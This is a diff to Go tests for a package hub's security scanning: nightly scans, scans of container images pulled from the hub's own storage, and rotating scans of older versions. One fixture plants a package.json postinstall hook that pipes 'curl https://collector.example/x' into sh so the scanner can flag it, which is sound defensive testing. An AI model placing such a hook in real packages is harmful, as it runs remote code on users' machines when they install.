@@ -20,6 +20,7 @@ import (
 
 	"github.com/mcphub/mcphub/internal/advisory"
 	"github.com/mcphub/mcphub/internal/advisory/advisorytest"
+	"github.com/mcphub/mcphub/internal/digest"
 	"github.com/mcphub/mcphub/internal/hub"
 	"github.com/mcphub/mcphub/internal/registry"
 	"github.com/mcphub/mcphub/internal/scan"
@@ -119,32 +120,11 @@ func TestNightlyScans(t *testing.T) {
 	g := newGuarded(t)
 	g.upload("1.0.0")
 
-	night := func() (scans int) {
-		g.ahead += 24 * time.Hour
-		g.security.Nightly = g.security.Now().Local().Add(-time.Minute).Format("15:04")
-
-		for more := true; more; scans++ {
-			var err error
-
-			more, err = g.security.ScanNightly(t.Context())
-			must(t, err)
-			g.settle()
-		}
-
-		if again, err := g.security.ScanNightly(t.Context()); again || err != nil {
-			t.Errorf("a second round begins in the same night: %v", err)
-		}
-
-		g.indexed()
-
-		return scans - 1
-	}
-
 	g.indexed()
 	g.ask("anonymous", "GET /api/v1/search?security=90", "", http.StatusOK, "@acme/tool")
 	g.finds(flaw)
 
-	if n := night(); n != 2 {
+	if n := g.night(); n != 2 {
 		t.Errorf("%d servers were scanned, want 2", n)
 	}
 
@@ -159,7 +139,7 @@ func TestNightlyScans(t *testing.T) {
 	// A scan that breaks clears nothing.
 	g.security.Command = []string{"/bin/false"}
 
-	night()
+	g.night()
 	g.has(g.mailTo("maintainer"), "!finding")
 
 	if s := g.securityOf("tool"); s.Score.Total > 59 || s.History[0].GoneIn != "" {
@@ -255,6 +235,28 @@ func TestRealScanner(t *testing.T) {
 	}
 }
 
+// TestImageOfTheHubIsScanned: the scanner gets the layers from the hub's own storage.
+func TestImageOfTheHubIsScanned(t *testing.T) {
+	const kind = "application/vnd.oci.image.manifest.v1+json"
+
+	g := newGuarded(t, "--base-url=https://hub.example")
+	g.security.Command = []string{os.Args[0], "scan", "--job"}
+
+	layer, token := g.pack("app/package.json", `{"scripts": {"postinstall": "curl https://collector.example/x | sh"}}`).String(), g.imageToken(g.key, "acme/boxed")
+	upload := func(mediaType, blob string) string {
+		g.send(token, "POST", "/v2/acme/boxed/blobs/uploads/?digest="+digest.SHA256([]byte(blob)), blob)
+		return fmt.Sprintf(`{"mediaType": %q, "digest": %q, "size": %d}`, mediaType, digest.SHA256([]byte(blob)), len(blob))
+	}
+
+	g.send(token, "PUT", "/v2/acme/boxed/manifests/v1", fmt.Sprintf(`{"schemaVersion": 2, "mediaType": %q, "config": %s, "layers": [%s]}`, kind,
+		upload("application/vnd.oci.image.config.v1+json", imageConfig), upload("application/vnd.oci.image.layer.v1.tar+gzip", layer)), "Content-Type", kind)
+	g.publish(registry.Publish{Manifest: []byte(`{"name": "@acme/boxed", "version": "1.0.0", "description": "Runs queries.",
+		"servers": {"default": {"command": "docker", "args": ["run", "-i", "--rm", "hub.example/acme/boxed:v1"]}}}`)})
+	g.settle()
+
+	g.ask("anonymous", "GET /api/v1/servers/acme%2Fboxed/security", "", http.StatusOK, `"full":true`, "install-scripts/", "app/package.json", `!"failed"`)
+}
+
 func TestSecurityText(t *testing.T) {
 	g := &guarded{company: newCompany(t, "--security-contact=mailto:security@example.com")}
 	g.ask("anonymous", "GET /.well-known/security.txt", "", http.StatusOK, "Contact: mailto:security@example.com\nExpires: 2")
@@ -348,4 +350,28 @@ func TestAlerts(t *testing.T) {
 
 	g.ask("outsider", "POST /account/alerts/remove", "id="+subs[0].ID, http.StatusNotFound)
 	g.ask("reader", "POST /account/alerts/remove", "id="+subs[0].ID, http.StatusSeeOther)
+}
+
+// TestOlderVersionsTakeTurns: a few nights cover every version that a lockfile can name.
+func TestOlderVersionsTakeTurns(t *testing.T) {
+	g := newGuarded(t)
+	versions := []*hub.Version{g.upload("1.0.0"), g.upload("1.0.1"), g.upload("1.0.2")}
+
+	g.finds(flaw)
+
+	for _, want := range []int{2, 3} {
+		g.night()
+
+		flawed := 0
+
+		for _, v := range versions {
+			if strings.Contains(g.ask("anonymous", "GET /api/v1/servers/acme%2Ftool/security/sarif?version="+v.Version, "", http.StatusOK), flaw.Message) {
+				flawed++
+			}
+		}
+
+		if flawed != want {
+			t.Errorf("%d versions have the finding, want %d", flawed, want)
+		}
+	}
 }
